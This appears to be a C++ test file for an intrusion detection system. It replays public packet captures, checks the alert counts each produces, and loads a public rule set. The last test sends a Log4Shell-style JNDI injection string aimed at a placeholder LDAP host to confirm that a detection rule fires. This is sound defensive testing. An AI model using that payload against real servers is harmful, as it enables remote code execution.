// Public captures and a public rule set, from the directory that CHAINKEEPER_CAPTURES names.
#include <gmock/gmock.h>
#include <zlib.h>

#include <cstdlib>
#include <filesystem>
#include <memory>

#include "ids_fixture.h"
#include "packet/parser.h"
#include "traffic/capture.h"

namespace chainkeeper::ids_testing {
namespace {

struct CaptureCase {
  std::string name;
  std::vector<std::string> clients;
  AlertCounts expected_alerts;
};

const std::vector<CaptureCase> kCaptureCases{
    {"http-distance-within", {"192.168.2.3"}, {{2, 2}}},
    {"icmp-itype", {"192.168.1.6"}, {{1, 75}, {2, 150}, {3, 75}, {4, 75}}},
    {"tcp-synack-flags", {"10.0.2.15"}, {{1, 1}}},
    {"tcp-fast-open-split", {"10.0.0.50"}, {{1, 1}, {2, 1}, {8, 1}, {10, 1}, {11, 1}}},
    {"tcp-split-handshake", {"1.1.1.1"}, {{1, 1}}},
    {"tcp-unacked-then-reset", {"1.1.1.1"}, {{1, 1}}},
    {"pcapng-dns", {"172.17.0.2", "10.0.0.4"}, {{1, 1}}},
    {"vlan-ping", {"192.168.123.2"}, {{1, 5}, {2, 4}}},
    {"linux-cooked-irc", {"203.143.168.47"}, {{1, 1}, {2, 1}}},
    {"ipv6-fragmented-dns", {"2001:470:1f11:81f::/64"}, {{1, 1}, {2, 2}}},
    {"ipv4-fragmented-ping", {"2.1.1.2"}, {{1, 1}}},
    {"udp-traceroute", {"12.4.4.4"}, {{1, 6}, {2, 3}}},
    {"tcp-reordered", {"192.168.123.132"}, {{1, 1}}},
    {"tcp-duplicates", {"192.168.0.102"}, {{1, 1}, {2, 1}}},
    {"lan-scan", {"192.168.1.71"}, {}},
};

// Reads a plain or compressed file. An absent one reads as empty.
std::string read_file(const std::filesystem::path& path) {
  const std::unique_ptr<gzFile_s, int (*)(gzFile)> file(gzopen(path.c_str(), "rb"), gzclose);
  std::string content;
  std::array<char, 65536> buffer{};
  for (int size = 0; file && (size = gzread(file.get(), buffer.data(), buffer.size())) > 0;) {
    content.append(buffer.data(), size);
  }
  return content;
}

class IdsCaptureTest : public testing::Test {
 protected:
  void SetUp() override {
    const char* directory = std::getenv("CHAINKEEPER_CAPTURES");
    if (directory == nullptr) GTEST_SKIP() << "CHAINKEEPER_CAPTURES is not set";
    capture_directory = directory;
  }

  void replay_capture(const CaptureCase& test, Detector& detector, bool fails_over) const {
    const std::filesystem::path path = capture_directory / test.name / "input.pcap";
    const Capture capture = load_capture(exists(path) ? path.string() : path.string() + "ng");
    AddressPlan plan;
    for (const std::string& client : test.clients)
      plan.subscriber_prefixes.push_back(*parse_prefix(client));
    Time time = capture.packets.at(0).time;
    for (const CapturedPacket& captured : capture.packets) {
      detector.advance_time(captured.time - std::exchange(time, captured.time));
      Packet packet;
      parse_packet(captured.get_bytes(), kOut, packet);
      const HarnessResult result = detector.send_packet(
          plan.is_subscriber(packet.get_source_address()) ? kOut : kIn, captured.get_bytes());
      EXPECT_TRUE(result.is_forwarded)
          << "frame " << captured.frame_index + 1 << ": " << result.drop_reason;
      if (fails_over) detector.fail_over();
    }
  }

  std::filesystem::path capture_directory;
};

TEST_F(IdsCaptureTest, CapturesGiveTheirKnownAlerts) {
  for (const CaptureCase& test : kCaptureCases) {
    for (const bool fails_over : {false, true}) {
      SCOPED_TRACE(test.name);
      Detector detector(
          read_file(capture_directory / test.name / "test.rules"),
          {.subscriber_prefixes = fmt::format("'{}'", fmt::join(test.clients, "','"))});
      replay_capture(test, detector, fails_over);
      EXPECT_EQ(detector.take_alerts(), test.expected_alerts);
      EXPECT_EQ(detector.sum_counter("overlap_conflicts"), 0);
    }
  }
}

TEST_F(IdsCaptureTest, I5LoadsThePublicRuleSetAndReportsEveryOtherRule) {
  constexpr std::size_t kRuleCount = 22722;
  Detector detector(read_file(capture_directory / "rules" / "et-open-2024-04.rules.gz"));
  const std::vector<std::string>& warnings = detector.get_warnings();
  const std::size_t skipped_count = warnings.size() - 1;
  EXPECT_GE(kRuleCount - skipped_count, 7000);
  EXPECT_THAT(warnings.back(),
              testing::EndsWith(fmt::format(" {} rules loaded, {} skipped",
                                            kRuleCount - skipped_count, skipped_count)));
  EXPECT_THAT(std::span(warnings.data(), skipped_count),
              testing::Each(testing::HasSubstr(": rule skipped: '")));

  Connection connection;
  connection.open(detector, kIn);
  connection.write(detector, kIn, "GET /?q=${jndi:ldap://host.example/a} HTTP/1.1\r\n\r\n", 1);
  EXPECT_EQ(detector.take_alerts()[2034649], 1);
}

}  // namespace
}  // namespace chainkeeper::ids_testing
